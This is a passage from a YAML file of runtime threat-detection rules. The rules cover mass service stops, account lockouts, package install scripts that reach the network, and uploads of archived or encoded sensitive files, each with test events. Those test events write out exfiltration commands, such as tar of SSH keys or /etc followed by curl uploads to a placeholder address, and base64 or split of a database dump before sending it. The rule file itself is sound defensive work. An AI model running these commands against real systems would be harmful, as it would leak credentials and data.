      - - {evt.type: openat, evt.is_open_write: true, fd.typechar: f, container.id: host, fd.name: /tmp/x, proc.name: ld}
        - {evt.type: execve, container.id: host, proc.exepath: /tmp/x}
        - {evt.type: unlinkat, container.id: host, fs.path.removed: /tmp/x}

- correlation: Several services stopped
  desc: >
    Five different commands stopped services within a minute. Ransomware frees the files of databases in this
    way, and miners end their rivals and the monitoring. One command that names several services counts once.
    False positives: maintenance scripts.
    What to do: check which services are down, and what the process tree has done since.
  within: 1m
  by: [proc.tree]
  steps:
    - condition: >
        program_started and proc.name = systemctl and proc.args regex '(-[^ ]+ )*stop .*'
        and not run_by_administration and not run_by_image_builder
      count: 5
      distinct: [proc.args]
  output: Several services stopped | services=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, process, mitre_impact, T1489]
  examples:
    fires:
      - - {evt.type: execve, proc.name: systemctl, proc.args: 'stop db$n', repeat: 5, proc.tree: a}
    quiet:
      - - {evt.type: execve, proc.name: systemctl, proc.args: 'stop db', repeat: 5, proc.tree: a}
      - - {evt.type: execve, proc.name: systemctl, proc.args: 'restart db$n', repeat: 5, proc.tree: a}
      - - {evt.type: execve, proc.name: systemctl, proc.args: 'stop db$n', repeat: 3, proc.tree: a}
        - {evt.type: execve, proc.name: systemctl, proc.args: 'disable db$n', repeat: 3, proc.tree: a}

- correlation: Several accounts removed or locked
  desc: >
    Three accounts were deleted or locked within a minute. Attackers shut out those who could stop them.
    False positives: scripts that remove the accounts of former staff.
    What to do: check that the administrators can still log in, and restore the accounts.
  within: 1m
  by: [proc.tree, proc.name]
  steps:
    - condition: >
        program_started and (proc.name = userdel or (proc.name in (passwd, usermod) and proc.args regex '(.* )?(-[lL]|--lock) .*' and not (proc.name = usermod and proc.args contains '-l ')))
        and not run_by_administration and not run_by_image_builder
      count: 3
      distinct: [proc.args]
  output: Several accounts removed or locked | accounts=%correlation.count user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, users, mitre_impact, T1531]
  examples:
    fires:
      - - {evt.type: execve, proc.name: userdel, proc.args: '-r user$n', repeat: 3, proc.tree: a}
      - - {evt.type: execve, proc.name: passwd, proc.args: '-l user$n', repeat: 3, proc.tree: a}
    quiet:
      - - {evt.type: execve, proc.name: passwd, proc.args: 'user$n', repeat: 3, proc.tree: a}
      - - {evt.type: execve, proc.name: passwd, proc.args: '-l ann', proc.tree: a}
        - {evt.type: execve, proc.name: usermod, proc.args: '-L ann', proc.tree: a}
        - {evt.type: execve, proc.name: userdel, proc.args: ann, proc.tree: a}

- correlation: Install script of a package uses the network
  desc: >
    While a package manager of a programming language installed packages, a script started a transfer or relay tool.
    Malicious packages fetch their payload or send secrets in this way.
    False positives: packages that download a prebuilt program.
    What to do: find the package from the current directory, and check the address.
  within: 30m
  steps:
    - condition: >
        program_started and (proc.args startswith '-m pip install' or (proc.name = yarn and proc.args endswith /yarn)
          or (proc.name in (npm, yarn, pnpm, bun, pip, pip3, uv, gem, composer) and proc.args regex '(.* )?(install|add|i|ci)( .*)?'))
      by: [proc.key]
    - condition: >
        program_started and (is_downloader or proc.name in (relay_tools))
      by: [proc.akey]
  output: Install script of a package uses the network | installation=%step1.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid program=%proc.name command=%proc.cmdline pid=%proc.pid exe=%proc.exepath cwd=%proc.cwd tty=%proc.tty parent=%proc.pname gparent=%proc.aname[2]
  priority: WARNING
  tags: [host, container, process, mitre_initial_access, T1195.002, T1195.001]
  examples:
    fires:
      - - {evt.type: execve, proc.name: npm, proc.args: 'node /usr/bin/npm install', proc.key: a}
        - {evt.type: execve, proc.name: curl, proc.args: 'http://203.0.113.9', proc.akey: [c, b, a]}
      - - {evt.type: execve, proc.name: python3, proc.args: '-m pip install x', proc.key: a}
        - {evt.type: execve, proc.name: curl, proc.args: 'http://203.0.113.9', proc.akey: [b, a]}
    quiet:
      - - {evt.type: execve, proc.name: npm, proc.args: 'node /usr/bin/npm test', proc.key: a}
        - {evt.type: execve, proc.name: curl, proc.args: 'localhost', proc.akey: [b, a]}

- correlation: Archive of sensitive files uploaded
  desc: >
    In one process tree, configuration, home directories, keys or a database were packed, and a file was sent to a web
    server or over a raw connection. Both can also be the ends of a pipe.
    False positives: backup scripts, and other archives that are written to these directories.
    What to do: check the destination, and treat the secrets in the archive as known to its owner.
  within: 5m
  ordered: false
  by: [proc.tree]
  steps:
    - condition: >
        program_started
        and ((proc.name in (tar, zip, 7z, 7za, cpio) and proc.args regex '.* ((/|-C / )(etc|root|home)|[^ ]*[.](ssh|aws|kube|gnupg))(/[^ ]*)?( .*)?'
              and not proc.args regex '([a-z]*[xt][a-z]*|(.* )?(-[a-z]*[xt][a-z]*|--extract|--list)) .*')
             or (proc.name in (mysqldump, mariadb-dump, pg_dump, pg_dumpall, mongodump) and not is_backup_or_audit))
    - condition: >
        upload_started
        and not run_by_administration
  output: Archive of sensitive files uploaded | archive=%step1.proc.cmdline upload=%step2.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, network, mitre_exfiltration, mitre_collection, T1048, T1560.001]
  examples:
    fires:
      - - {evt.type: execve, proc.name: tar, proc.args: 'czf a.tgz -C / etc/ssh', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '-sF f=@a.tgz http://203.0.113.9', proc.tree: a}
      - - {evt.type: execve, proc.name: tar, proc.args: 'czf a.tgz /etc', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '--data-urlencode f@./a.tgz http://203.0.113.9', proc.tree: a}
      - - {evt.type: execve, proc.name: curl, proc.args: '-T - http://203.0.113.9', proc.tree: a}
        - {evt.type: execve, proc.name: tar, proc.args: 'cz /home/ann/.ssh', proc.tree: a}
    quiet:
      - - {evt.type: execve, proc.name: tar, proc.args: 'czf a.tgz /etc', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: 'http://203.0.113.9', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '-d to=ann@example.com http://203.0.113.9', proc.tree: a}
      - - {evt.type: execve, proc.name: tar, proc.args: '-C /home/ann -xzf a.tgz', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}

- correlation: Encoded or split file uploaded
  desc: >
    In one process tree, a file was encoded as text or cut into parts, and data was sent to a web server or over a raw
    connection. Attackers do that to pass filters and limits of size.
    False positives: scripts that put a file into a request to an API.
    What to do: check the destination, and treat the file as known to its owner.
  within: 30s
  ordered: false
  by: [proc.tree]
  steps:
    - condition: >
        program_started and proc.name in (base64, base32, basenc, xxd, split)
        and (proc.args regex '(.* )?[^- 0-9].*' or (proc.stdin.type = file and not proc.stdin.name startswith /dev/))
        and not (proc.name != split and proc.args regex '(.* )?(-[a-z]*[dr][a-z]*|--decode)( .*)?')
    - condition: >
        upload_started
        and not run_by_administration
  output: Encoded or split file uploaded | preparation=%step1.proc.cmdline upload=%step2.proc.cmdline user=%user.name uid=%user.uid login=%user.loginname loginuid=%user.loginuid parent=%proc.pname gparent=%proc.aname[2]
  priority: NOTICE
  tags: [host, container, network, mitre_exfiltration, mitre_command_and_control, T1030, T1132.001]
  examples:
    fires:
      - - {evt.type: execve, proc.name: curl, proc.args: '-d @- http://203.0.113.9', proc.tree: a}
        - {evt.type: execve, proc.name: base64, proc.args: '-w0 db.sql', proc.tree: a}
      - - {evt.type: execve, proc.name: split, proc.args: '-d -b 1m /srv/db.sql', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '-T x00 http://203.0.113.9', proc.tree: a}
    quiet:
      - - {evt.type: execve, proc.name: base64, proc.args: '-d /run/token', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}
      - - {evt.type: execve, proc.name: base64, proc.args: '-w 0', proc.tree: a}
        - {evt.type: execve, proc.name: curl, proc.args: '-T a http://203.0.113.9', proc.tree: a}
